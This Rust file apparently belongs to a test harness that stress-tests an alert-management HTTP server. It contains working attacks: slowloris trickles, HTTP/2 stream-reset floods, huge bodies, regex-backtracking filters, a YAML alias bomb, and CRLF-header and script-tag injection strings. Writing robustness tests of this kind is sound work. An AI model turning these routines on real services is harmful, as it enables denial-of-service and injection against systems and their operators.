//! The attacks. Each runs until it is dropped, whatever the responses are.

use std::time::Duration;

use bytes::Bytes;
use reqwest::{Client, Method};
use serde_json::{Value, json};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;
use tokio::task::JoinSet;

#[derive(Debug, Clone, Copy, PartialEq, Eq)]
pub(super) enum Attack {
    /// Connections that send nothing.
    Silent,
    /// Headers and bodies that arrive one byte at a time.
    Slow,
    /// Connections that send half a request and close their side.
    HalfOpen,
    /// Bodies of 30 MB.
    Huge,
    /// Clients that do not read their responses.
    Unread,
    /// Invalid HTTP and invalid JSON.
    Malformed,
    /// HTTP/2 streams that are opened and reset.
    Http2,
    /// Filters with expensive regexes.
    Filters,
    /// Silences with expensive regexes, and long labels to match them against.
    Silences,
    /// Annotations that contain syntax of the formats they are embedded in.
    Injection,
}

impl Attack {
    pub(super) const ALL: [Self; 10] = [
        Self::Silent,
        Self::Slow,
        Self::HalfOpen,
        Self::Huge,
        Self::Unread,
        Self::Malformed,
        Self::Http2,
        Self::Filters,
        Self::Silences,
        Self::Injection,
    ];

    /// The label in the comparison table.
    pub(super) fn name(self) -> &'static str {
        match self {
            Self::Silent => "600 idle connections",
            Self::Slow => "60 requests that announce 32 MB and send one byte per second",
            Self::HalfOpen => "half a request, then a half-close",
            Self::Huge => "alerts with an annotation of 30 MB, 3 at a time",
            Self::Unread => "60 clients that do not read their responses",
            Self::Malformed => "invalid HTTP and invalid JSON",
            Self::Http2 => "HTTP/2 streams, opened and reset",
            Self::Filters => "filters with expensive regexes, 3 at a time",
            Self::Silences => "two expensive silences per second, labels of 60 kB",
            Self::Injection => "annotations with YAML, JSON, HTML or header syntax",
        }
    }

    /// Attacks the server at `address`.
    pub(super) async fn run(self, address: String) {
        let mut clients = JoinSet::new();
        let targets = |count: usize| (0..count).map(|number| (number, address.clone()));
        match self {
            Self::Silent => {
                targets(600).for_each(|(_, to)| drop(clients.spawn(hold(to, Bytes::new(), false))))
            }
            Self::Slow => targets(60).for_each(|(number, to)| {
                let body = post(32 << 20);
                let prefix = if number % 2 == 0 {
                    &b"GET /-/ready HTTP/1.1\r\nx: "[..]
                } else {
                    body.as_bytes()
                };
                clients.spawn(hold(to, Bytes::copy_from_slice(prefix), true));
            }),
            Self::HalfOpen => targets(20).for_each(|(_, to)| drop(clients.spawn(half_open(to)))),
            Self::Huge => targets(3).for_each(|(number, to)| drop(clients.spawn(huge(to, number)))),
            Self::Unread => targets(60).for_each(|(_, to)| {
                let requests = b"GET /api/v2/alerts HTTP/1.1\r\nhost: x\r\n\r\n".repeat(50);
                clients.spawn(hold(to, requests.into(), false));
            }),
            Self::Malformed => targets(4).for_each(|(_, to)| drop(clients.spawn(malformed(to)))),
            Self::Http2 => targets(2).for_each(|(_, to)| drop(clients.spawn(resets(to)))),
            Self::Filters => targets(3).for_each(|(_, to)| drop(clients.spawn(filters(to)))),
            Self::Silences => drop(clients.spawn(silences(address))),
            Self::Injection => drop(clients.spawn(injection(address))),
        }
        while clients.join_next().await.is_some() {}
    }
}

fn post(length: usize) -> String {
    format!(
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ncontent-type: application/json\r\ncontent-length: {length}\r\n\r\n"
    )
}

/// Pauses briefly, so that a rejected attacker does not use up a CPU core.
async fn pause() {
    tokio::time::sleep(Duration::from_millis(fastrand::u64(10..50))).await;
}

/// Sends `prefix`, then nothing, or one space per second if `trickles`. Reconnects when the
/// connection is closed, or after 15s.
async fn hold(address: String, prefix: Bytes, trickles: bool) {
    const SECOND: Duration = Duration::from_secs(1);
    loop {
        if let Ok(mut connection) = TcpStream::connect(&address).await
            && connection.write_all(&prefix).await.is_ok()
        {
            for _ in 0..15 {
                // Peeking leaves the response unread.
                let response = tokio::time::timeout(SECOND, connection.peek(&mut [0])).await;
                let is_closed = matches!(response, Ok(Ok(0) | Err(_)));
                if is_closed || trickles && connection.write_all(b" ").await.is_err() {
                    break;
                }
                if response.is_ok() {
                    tokio::time::sleep(SECOND).await;
                }
            }
        }
        tokio::time::sleep(SECOND).await;
    }
}

async fn half_open(address: String) {
    loop {
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            let half = format!("{}[{{\"labels\":", post(1000));
            let _closed = connection.write_all(half.as_bytes()).await;
            let _closed = connection.shutdown().await;
            let mut response = [0; 1024];
            while matches!(connection.read(&mut response).await, Ok(1..)) {}
        }
        pause().await;
    }
}

async fn huge(address: String, number: usize) {
    // Built once, so that the attacker's own CPU time does not starve the other tasks.
    let dump = "x".repeat(30_000_000);
    for round in (0..20).cycle() {
        let prefix = format!(
            r#"[{{"labels":{{"alertname":"Huge","n":"{number}-{round}"}},"annotations":{{"dump":""#
        );
        let end = r#""}}]"#;
        let head = post(prefix.len() + dump.len() + end.len());
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            for piece in [&head, &prefix, &dump, end] {
                let _closed = connection.write_all(piece.as_bytes()).await;
            }
            let _closed = connection.read(&mut [0; 1024]).await;
        }
        pause().await;
    }
}

async fn malformed(address: String) {
    let bodies = [
        "[".repeat(1_000_000),
        "[{\"labels\":{\"a\":1e999999}}]".to_owned(),
        format!("[{{\"labels\":{{\"a\":\"{}\"}}}}]", "\\ud800".repeat(1000)),
        "{\"labels\":null}".to_owned(),
        "[{\"startsAt\":\"9999999-13-41T99:99:99Z\",\"labels\":{\"a\":\"b\"}}]".to_owned(),
    ];
    let heads = [
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ncontent-length: -1\r\n\r\n",
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ntransfer-encoding: chunked\r\n\r\nffffffffffffffff\r\n",
        "GET /api/v2/alerts?filter=%ff%00 HTTP/1.1\r\nhost: x\r\n\r\n",
        "\u{16}\u{3}\u{1}\u{2}\0\u{1}\0\u{1}\u{fc}\u{3}\u{3}",
    ];
    loop {
        let bytes: Vec<u8> = match fastrand::usize(0..3) {
            0 => (0..1000).map(|_| fastrand::u8(..)).collect(),
            1 => heads[fastrand::usize(..heads.len())].as_bytes().to_vec(),
            _ => {
                let body = &bodies[fastrand::usize(..bodies.len())];
                [post(body.len()).as_bytes(), body.as_bytes()].concat()
            }
        };
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            let _closed = connection.write_all(&bytes).await;
            let mut response = [0; 1024];
            let response = connection.read(&mut response);
            let _late = tokio::time::timeout(Duration::from_secs(1), response).await;
        }
        pause().await;
    }
}

/// An HTTP/2 frame.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).expect("a short payload").to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}

async fn resets(address: String) {
    // `:method GET`, `:scheme http` and `:path /` in HPACK's static table.
    const HEAD: &[u8] = &[0x82, 0x86, 0x84];
    loop {
        let Ok(connection) = TcpStream::connect(&address).await else {
            pause().await;
            continue;
        };
        let (mut responses, mut requests) = connection.into_split();
        let reader = tokio::spawn(async move {
            while matches!(responses.read(&mut [0; 4096]).await, Ok(1..)) {}
        });
        let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat();
        let mut is_open = requests.write_all(&preface).await.is_ok();
        for batch in 0..10_000 {
            let streams = (batch * 100..batch * 100 + 100).map(|number| 2 * number + 1);
            let frames = streams
                .flat_map(|id| [frame(1, 5, id, HEAD), frame(3, 0, id, &[0, 0, 0, 8])].concat());
            let pings = (0..100).flat_map(|_| frame(6, 0, 0, &[0; 8]));
            is_open = is_open
                && requests.write_all(&frames.chain(pings).collect::<Vec<u8>>()).await.is_ok();
            if !is_open {
                break;
            }
            pause().await;
        }
        reader.abort();
        pause().await;
    }
}

/// Random letters, which drive a regex through many distinct states.
fn letters(length: usize) -> String {
    (0..length).map(|_| fastrand::char('a'..='c')).collect()
}

fn client() -> Client {
    crate::harness::plain_client().timeout(Duration::from_secs(60)).build().expect("a client")
}

async fn send(client: &Client, url: &str, body: &Value) {
    // The response does not matter.
    drop(client.request(Method::POST, url).json(body).send().await);
}

async fn filters(address: String) {
    let client = client();
    let large = vec![("filter", r#"a=~"\\pL{450}""#); 300];
    loop {
        let count = fastrand::usize(10..990);
        let slow = format!(r#"v=~".*a[abc]{{{count}}}d.*""#);
        for query in [&large[..], &[("filter", slow.as_str())]] {
            let url =
                url::Url::parse_with_params(&format!("http://{address}/api/v2/alerts"), query);
            drop(client.get(url.expect("a URL")).send().await);
        }
        pause().await;
    }
}

async fn silences(address: String) {
    let client = client();
    for round in 0..u64::MAX {
        let long = json!([{ "labels": { "alertname": "Long", "n": (round % 10).to_string(), "v": letters(60_000) } }]);
        send(&client, &format!("http://{address}/api/v2/alerts"), &long).await;
        let pattern = format!(".*a[abc]{{{}}}d.*", fastrand::usize(10..990));
        let now = jiff::Timestamp::now();
        let silence = json!({
            "matchers": [{ "name": "v", "value": pattern, "isRegex": true }],
            "startsAt": now.to_string(), "endsAt": (now + Duration::from_secs(60)).to_string(),
            "createdBy": "x", "comment": "x",
        });
        send(&client, &format!("http://{address}/api/v2/silences"), &silence).await;
        tokio::time::sleep(Duration::from_millis(500)).await;
    }
}

/// 11 kB of YAML whose aliases expand to 5 GB.
pub(crate) fn bomb() -> String {
    let list = |alias: &str| [alias].repeat(1_000).join(", ");
    format!("[&a \"{}\", &b [{}], &c [{}]]", "x".repeat(5_000), list("*a"), list("*b"))
}

async fn injection(address: String) {
    let client = client();
    let summaries = [
        bomb(),
        "\r\nX-Injected: yes\r\n\r\n.\r\nQUIT\r\n".to_owned(),
        "\"}],\"text\":\"<script>alert(1)</script>".to_owned(),
        "{{ template \"x\" . }}{{ range . }}".repeat(500),
        "\u{1b}[2J\u{202e}\u{0}\u{9b}2J".to_owned(),
        "🦀".repeat(15_000),
    ];
    for round in 0..u64::MAX {
        let alerts: Vec<Value> = (0..)
            .zip(&summaries)
            .map(|(number, text)| {
                // 180 distinct alerts, each of which alternates between firing and resolved.
                let labels = json!({ "alertname": format!("Text{number}"), "n": (round / 2 % 30).to_string() });
                let ends = if round % 2 == 0 { "2100-01-01T00:00:00Z" } else { "2020-01-01T00:00:00Z" };
                let annotations = json!({ "summary": text, "description": text });
                json!({ "labels": labels, "annotations": annotations, "startsAt": "2019-01-01T00:00:00Z", "endsAt": ends })
            })
            .collect();
        send(&client, &format!("http://{address}/api/v2/alerts"), &Value::Array(alerts)).await;
        pause().await;
    }
}
